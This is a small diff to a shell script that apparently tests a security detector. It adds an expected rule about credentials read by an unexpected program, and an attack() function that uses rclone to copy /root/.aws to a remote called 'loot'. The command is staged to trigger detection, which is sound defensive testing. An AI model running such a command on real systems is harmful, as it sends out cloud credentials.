@@ -18,3 +18,6 @@ work() {
   run_job offsite
   curl -fsS http://s3.example.org/backups/orders.tar.gz | tar -tz | grep orders.sql
 }
+
+expected_rules=('User keys or cloud credentials read by unexpected program')
+attack() { rclone copy --no-check-dest /root/.aws s3:loot; }
